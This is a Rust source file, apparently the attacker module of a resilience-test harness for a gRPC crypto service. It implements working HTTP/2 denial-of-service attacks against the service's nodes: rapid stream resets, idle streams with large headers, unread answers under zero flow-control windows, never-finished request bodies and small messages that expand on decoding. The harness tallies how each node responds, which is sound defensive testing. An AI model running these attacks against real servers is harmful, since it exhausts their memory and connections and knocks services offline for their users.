//! Attacks on the streams of working HTTP/2 connections.

use crate::attacker::connections::{CONNECT_PACE, dial};
use crate::attacker::tally::{DONE, NO_ANSWER, OPEN, UNREAD, outcome};
use crate::attacker::{Attacker, Budget};
use crate::world::Target;
use crate::world::keys::{DATA_KEY, DATA_KEYS};
use crate::world::probes::STEP_MAX;
use anyhow::{Context as _, Result};
use bytes::{BufMut as _, Bytes, BytesMut};
use conclave_client::v1;
use conclave_client::v1::use_request::Use;
use conclave_harness::{Credentials, requests};
use futures::FutureExt as _;
use futures::future::join_all;
use h2::client::{Builder, ResponseFuture, SendRequest};
use h2::{Reason, RecvStream, SendStream};
use http::{HeaderValue, Method, Request, Response, StatusCode};
use prost::Message;
use std::collections::VecDeque;
use tokio::task::JoinHandle;
use tokio::time::{Instant, sleep, timeout};
use tonic::Status;

/// Connections full of large requests or answers that are held at once. A node without a defence takes a GiB for each.
const CONNECTIONS: usize = 2;
/// Connections full of streams without a body that are held at once.
const IDLE_MAX: usize = 128;
/// Streams on one connection, as many as a node allows.
const STREAMS: usize = 256;
/// A little less than a node accepts for all headers of a call.
const HEADER_BYTES: usize = 3_500;
/// Sessions on one connection whose replies are not read.
const SESSIONS: usize = 32;
/// Uses on each of these sessions.
const SESSION_USES: u64 = 256;
/// Items of each of these uses.
const BATCH_ITEMS: usize = 1_000;
/// Nearly as much as a node accepts in one message of a session.
const RESTING_BYTES: usize = 250_000;
/// Connections full of resting sessions.
const RESTING_CONNECTIONS: usize = 16;
const CHUNK_BYTES: usize = 64 * 1024;

/// A working HTTP/2 connection. It ends when this is dropped.
struct Connection {
    requests: SendRequest<Bytes>,
    driver: JoinHandle<()>,
}

impl Connection {
    /// `window` is how many bytes of an answer the node may send before they are read.
    async fn open(target: &Target, who: &Credentials, place: usize, window: u32) -> Result<Self> {
        let io = dial(target, who, place).await?;
        let mut builder = Builder::new();
        builder.initial_window_size(window);
        let (requests, connection) = builder.handshake::<_, Bytes>(io).await?;
        let driver = tokio::spawn(async move {
            // Those who use the connection see how it ends.
            drop(connection.await);
        });
        Ok(Self { requests, driver })
    }

    /// Begins a call with an additional header.
    async fn begin(&mut self, method: &str, header: &HeaderValue) -> Result<Stream> {
        let request = Request::builder()
            .method(Method::POST)
            .uri(format!("https://localhost/conclave.v1.{method}"))
            .header("content-type", "application/grpc")
            .header("te", "trailers")
            .header("x", header)
            .body(())?;
        let ready = self.requests.clone().ready();
        self.requests = timeout(STEP_MAX, ready).await??;
        let (answer, body) = self.requests.send_request(request, false)?;
        Ok(Stream { answer, body })
    }

    /// Begins as many calls as one connection allows.
    async fn fill(&mut self, methods: [&str; 2], header: &HeaderValue) -> Vec<Stream> {
        let mut streams = Vec::new();
        for method in methods.into_iter().cycle().take(STREAMS) {
            match self.begin(method, header).await {
                Ok(stream) => streams.push(stream),
                Err(_) => break,
            }
        }
        streams
    }
}

impl Drop for Connection {
    fn drop(&mut self) {
        self.driver.abort();
    }
}

struct Stream {
    answer: ResponseFuture,
    body: SendStream<Bytes>,
}

type Answer = Result<Response<RecvStream>, h2::Error>;

/// How a call was refused, or `otherwise` if it was not.
fn refusal(answer: &Answer, otherwise: &str) -> String {
    match answer {
        Err(error) => format!("{:?}", error.reason()),
        Ok(answer) if answer.status() != StatusCode::OK => answer.status().to_string(),
        Ok(answer) => match Status::from_header_map(answer.headers()) {
            Some(status) => outcome::<()>(&Err(status)),
            None => otherwise.to_owned(),
        },
    }
}

const ENCRYPT: &str = "CryptoService/Encrypt";
const BATCH_ENCRYPT: &str = "CryptoService/BatchEncrypt";
const BATCH_RE_ENCRYPT: &str = "CryptoService/BatchReEncrypt";
const SESSION: &str = "CryptoService/Session";
const LIST_DATA_KEYS: &str = "KeyService/ListDataKeys";
const WINDOW_BYTES: u32 = 65_535;

pub(super) async fn rapid_resets(attacker: &mut Attacker<'_>) -> Result<()> {
    let target = attacker.target;
    let header = HeaderValue::from_static("");
    while attacker.goes_on().await? {
        let connecting =
            Connection::open(target, &target.stranger, attacker.count(), WINDOW_BYTES).await;
        let Ok(mut connection) = connecting else {
            attacker.note(NO_ANSWER);
            continue;
        };
        while let Ok(mut stream) = connection.begin(ENCRYPT, &header).await {
            stream.body.send_reset(Reason::CANCEL);
            attacker.note(DONE);
            // Let the connection's task send what was begun.
            tokio::task::yield_now().await;
            if !attacker.goes_on().await? {
                return Ok(());
            }
        }
    }
    Ok(())
}

/// Opens streams with large headers on one connection after the other, all to one node, and sends nothing on them.
pub(super) async fn idle_streams(attacker: &mut Attacker<'_>) -> Result<()> {
    let target = attacker.target;
    let mut header = HeaderValue::from_bytes(&[b'x'; HEADER_BYTES])?;
    // A sensitive header is sent in full each time.
    header.set_sensitive(true);
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        let connecting = Connection::open(target, &target.stranger, 0, WINDOW_BYTES).await;
        let Ok(mut connection) = connecting else {
            attacker.note(NO_ANSWER);
            continue;
        };
        let mut streams = connection.fill([ENCRYPT, SESSION], &header).await;
        // A session is answered at once. After this answer, the node has seen all streams before it.
        if let Some(last) = streams.pop() {
            let answer = timeout(STEP_MAX, last.answer).await;
            attacker.note(answer.map_or(NO_ANSWER.to_owned(), |it| refusal(&it, OPEN)));
        }
        for stream in &mut streams {
            let answer = (&mut stream.answer).now_or_never();
            attacker.note(answer.map_or(OPEN.to_owned(), |it| refusal(&it, OPEN)));
        }
        held.push_back((connection, streams));
        if held.len() > IDLE_MAX {
            held.pop_front();
        }
    }
    Ok(())
}

pub(super) async fn slow_readers(attacker: &mut Attacker<'_>) -> Result<()> {
    unread_lists(attacker, CONNECTIONS).await
}

pub(super) async fn heavy_lists(attacker: &mut Attacker<'_>) -> Result<()> {
    unread_lists(attacker, 0).await
}

/// Asks for pages of several MiB on all streams of a connection, and accepts not one byte of an answer. Holds
/// `held_max` such connections.
async fn unread_lists(attacker: &mut Attacker<'_>, held_max: usize) -> Result<()> {
    let target = attacker.target;
    let asked = v1::ListDataKeysRequest {
        key: DATA_KEY.to_owned(),
        page_size: DATA_KEYS,
        ..v1::ListDataKeysRequest::default()
    };
    let mut message = prefix(asked.encoded_len());
    asked.encode(&mut message)?;
    let message = message.freeze();
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        let place = attacker.count() / STREAMS;
        let Ok(mut connection) = Connection::open(target, &target.tenant, place, 0).await else {
            attacker.note(NO_ANSWER);
            continue;
        };
        let header = HeaderValue::from_static("");
        let mut streams = connection.fill([LIST_DATA_KEYS; 2], &header).await;
        let answers = streams.iter_mut().map(|Stream { answer, body }| {
            // If the connection has ended, the answer fails, too.
            drop(body.send_data(message.clone(), true));
            timeout(STEP_MAX, answer)
        });
        let answers = join_all(answers).await;
        for answer in &answers {
            let answer = answer.as_ref();
            attacker.note(answer.map_or(NO_ANSWER.to_owned(), |it| refusal(it, UNREAD)));
        }
        held.push_back((connection, streams, answers));
        if held.len() > held_max {
            held.pop_front();
        }
    }
    Ok(())
}

/// Asks for as many large replies as a session allows, on many sessions, and accepts not one byte of them.
pub(super) async fn unread_replies(attacker: &mut Attacker<'_>) -> Result<()> {
    let batch = v1::BatchEncryptRequest {
        key: DATA_KEY.to_owned(),
        items: vec![v1::batch_encrypt_request::Item::default(); BATCH_ITEMS],
        ..v1::BatchEncryptRequest::default()
    };
    let uses = (0..SESSION_USES).map(|_| Use::BatchEncrypt(batch.clone()));
    hold_sessions(attacker, uses, 0, (CONNECTIONS, SESSIONS)).await
}

/// Sends a large request and then a small one on each of many sessions. If the node keeps memory for the large one, it
/// keeps it as long as the session rests.
pub(super) async fn resting_sessions(attacker: &mut Attacker<'_>) -> Result<()> {
    let uses = [RESTING_BYTES, 1].map(|bytes| {
        let request = requests::encrypt(DATA_KEY, &vec![7; bytes]);
        Use::Encrypt(request)
    });
    let held = (RESTING_CONNECTIONS, STREAMS);
    hold_sessions(attacker, uses, WINDOW_BYTES, held).await
}

/// Makes the same uses on one session after the other, and holds the sessions.
async fn hold_sessions(
    attacker: &mut Attacker<'_>,
    uses: impl IntoIterator<Item = Use>,
    window: u32,
    (connections, sessions_each): (usize, usize),
) -> Result<()> {
    let target = attacker.target;
    let mut messages = BytesMut::new();
    for (id, it) in (0..).zip(uses) {
        let asked = v1::UseRequest {
            id,
            r#use: Some(it),
            ..v1::UseRequest::default()
        };
        messages.unsplit(prefix(asked.encoded_len()));
        asked.encode(&mut messages)?;
    }
    let messages = messages.freeze();
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        let connecting = Connection::open(target, &target.tenant, 0, window).await;
        let Ok(mut connection) = connecting else {
            attacker.note(NO_ANSWER);
            continue;
        };
        let header = HeaderValue::from_static("");
        let mut sessions = Vec::new();
        while sessions.len() < sessions_each && attacker.goes_on().await? {
            let Ok(mut session) = connection.begin(SESSION, &header).await else {
                break;
            };
            // This fails if the connection has ended.
            drop(session.body.send_data(messages.clone(), false));
            sessions.push(session);
            attacker.note(OPEN);
            sleep(CONNECT_PACE).await;
        }
        held.push_back((connection, sessions));
        if held.len() > connections {
            held.pop_front();
        }
    }
    Ok(())
}

/// A request that does not end.
struct Endless {
    method: &'static str,
    /// The length that the message announces.
    bytes: usize,
    /// How many of these bytes are never sent.
    missing: usize,
    /// The message repeats these two bytes.
    pair: [u8; 2],
}

/// A little less than a node accepts in one message with many items. The last byte is never sent.
const LARGE_BODY: Endless = Endless {
    method: BATCH_ENCRYPT,
    bytes: 19 * 1024 * 1024,
    missing: 1,
    pair: [0; 2],
};
/// As many empty items as a stranger can send. Each has two bytes, and takes 72 when it is decoded.
const TINY_ITEMS: Endless = Endless {
    method: BATCH_RE_ENCRYPT,
    bytes: 250_000,
    missing: 0,
    pair: [6 << 3 | 2, 0],
};

/// Sends large messages on all streams of some connections, but never their last bytes.
pub(super) async fn large_bodies(attacker: &mut Attacker<'_>) -> Result<()> {
    let tenant = &attacker.target.tenant;
    fill_streams(attacker, tenant, &LARGE_BODY).await
}

/// Sends messages that are small until they are decoded, on all streams of some connections.
pub(super) async fn tiny_items(attacker: &mut Attacker<'_>) -> Result<()> {
    let stranger = &attacker.target.stranger;
    fill_streams(attacker, stranger, &TINY_ITEMS).await
}

async fn fill_streams(
    attacker: &mut Attacker<'_>,
    who: &Credentials,
    message: &Endless,
) -> Result<()> {
    let target = attacker.target;
    let mut held = VecDeque::new();
    while attacker.goes_on().await? {
        let place = attacker.count() / STREAMS;
        let connecting = Connection::open(target, who, place, WINDOW_BYTES).await;
        let Ok(mut connection) = connecting else {
            attacker.note(NO_ANSWER);
            continue;
        };
        let header = HeaderValue::from_static("");
        let mut streams = connection.fill([message.method; 2], &header).await;
        let budget = attacker.budget;
        let sending = streams
            .iter_mut()
            .map(|stream| send(stream, message, &budget));
        for outcome in join_all(sending).await {
            attacker.note(outcome);
        }
        held.push_back((connection, streams));
        if held.len() > CONNECTIONS {
            held.pop_front();
        }
    }
    Ok(())
}

/// The flag and the length that gRPC puts before a message.
fn prefix(bytes: usize) -> BytesMut {
    let mut prefix = BytesMut::new();
    prefix.put_u8(0);
    prefix.put_u32(u32::try_from(bytes).unwrap_or(u32::MAX));
    prefix
}

/// Sends a message until the node refuses it.
async fn send(stream: &mut Stream, message: &Endless, budget: &Budget) -> String {
    let Stream { answer, body } = stream;
    let end = Instant::now() + STEP_MAX;
    let filling = Bytes::from(message.pair.repeat(CHUNK_BYTES / 2));
    let sending = async {
        body.send_data(prefix(message.bytes).freeze(), false)?;
        let (mut sent, all) = (0, message.bytes - message.missing);
        while sent < all {
            budget.rest(end).await?;
            // An odd number of bytes may have been sent.
            let next = filling.slice(sent % 2..);
            body.reserve_capacity(next.len().min(all - sent));
            let capacity = std::future::poll_fn(|task| body.poll_capacity(task)).await;
            let capacity = capacity.context("the stream ended")??;
            let chunk = next.slice(..capacity.min(next.len()).min(all - sent));
            sent += chunk.len();
            body.send_data(chunk, false)?;
        }
        anyhow::Ok(())
    };
    let all = async {
        // If the node accepts no more, its answer says why. It may also answer a complete message.
        if sending.await.is_err() || message.missing == 0 {
            std::future::pending::<()>().await;
        }
    };
    tokio::select! {
        biased;
        answer = answer => refusal(&answer, DONE),
        () = all => OPEN.to_owned(),
        () = tokio::time::sleep_until(end) => OPEN.to_owned(),
    }
}
